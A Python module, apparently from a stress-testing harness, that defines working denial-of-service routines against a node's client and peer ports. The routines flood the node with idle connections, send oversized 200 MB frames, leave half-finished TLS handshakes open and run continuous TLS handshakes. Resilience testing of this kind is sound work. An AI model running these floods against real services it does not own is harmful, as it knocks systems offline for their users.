"""Connection-level attacks on the client port and the peer port."""

from __future__ import annotations

import contextlib
import resource
import socket
import ssl
import struct
import threading

from attacks.target import AttackTarget

RESERVED_FDS = 100
"""File descriptors that the attacker reserves for its own use."""


def raise_fd_limit() -> int:
    """Raise this process's open file limit to the hard limit, and return it."""
    _, max_fds = resource.getrlimit(resource.RLIMIT_NOFILE)
    resource.setrlimit(resource.RLIMIT_NOFILE, (max_fds, max_fds))
    return max_fds


class ConnectionSet:
    """Opens and holds `count` TCP connections to a node, or as many as the file descriptor limit allows."""

    def __init__(self, target: AttackTarget, count: int, port: int | None = None) -> None:
        max_fds = raise_fd_limit()
        host, client_port = target.address
        self._target = target
        self._connections: list[socket.socket] = []
        for _ in range(min(count, max_fds - RESERVED_FDS)):
            try:
                self._connections.append(socket.create_connection((host, port or client_port), timeout=1.0))
                target.record("connection")
            except OSError as error:
                target.record(type(error).__name__)

    def broadcast(self, data: bytes) -> None:
        """Send `data` on every connection. Closed connections are dropped and not reopened."""
        for connection in self._connections[:]:
            try:
                connection.sendall(data)
            except OSError:
                self._target.record("closed")
                self._connections.remove(connection)


def silent_connections(target: AttackTarget) -> None:
    """Open 12,000 connections that never send anything."""
    target.wait_for_start()
    _connections = ConnectionSet(target, 12_000)
    threading.Event().wait()


def connections_to_the_peer_port(target: AttackTarget) -> None:
    """Open 12,000 idle connections to the peer port."""
    target.wait_for_start()
    _connections = ConnectionSet(target, 12_000, target.peer_port)
    threading.Event().wait()


def large_frames_to_the_peer_port(target: AttackTarget) -> None:
    """Announce a 200 MB frame on the peer port and send it until disconnected, repeatedly."""
    target.wait_for_start()
    while True:
        with contextlib.suppress(OSError), contextlib.closing(socket.socket()) as connection:
            connection.connect((target.address[0], target.peer_port))
            connection.sendall(struct.pack(">I", 200_000_000) + bytes(12))
            for _ in range(200):
                connection.sendall(bytes(1_000_000))
        target.record("connection")


def connections_opened_and_closed(target: AttackTarget) -> None:
    """Open and close connections as fast as possible."""
    target.wait_for_start()
    while True:
        with contextlib.suppress(OSError):
            socket.create_connection(target.address).close()
            target.record("connection")


def unfinished_tls_handshakes(target: AttackTarget) -> None:
    """Open 12,000 connections that each send half of a TLS ClientHello."""
    tls = ssl.create_default_context()
    outgoing = ssl.MemoryBIO()
    with contextlib.suppress(ssl.SSLWantReadError):
        tls.wrap_bio(ssl.MemoryBIO(), outgoing, server_hostname="localhost").do_handshake()
    hello = outgoing.read()
    target.wait_for_start()
    connections = ConnectionSet(target, 12_000)
    connections.broadcast(hello[: len(hello) // 2])
    threading.Event().wait()


def tls_handshakes(target: AttackTarget) -> None:
    """Perform TLS handshakes continuously from 8 threads. Each one costs the node a signature."""
    tls = ssl.create_default_context()
    tls.check_hostname, tls.verify_mode = False, ssl.CERT_NONE
    target.wait_for_start()

    def client() -> None:
        while True:
            with contextlib.suppress(OSError), socket.create_connection(target.address) as connection:
                tls.wrap_socket(connection).close()
            target.record("handshake")

    for _ in range(8):
        threading.Thread(target=client, daemon=True).start()
    threading.Event().wait()


TLS_ATTACKS = (unfinished_tls_handshakes, tls_handshakes)
ATTACKS = (
    silent_connections,
    connections_to_the_peer_port,
    large_frames_to_the_peer_port,
    connections_opened_and_closed,
)
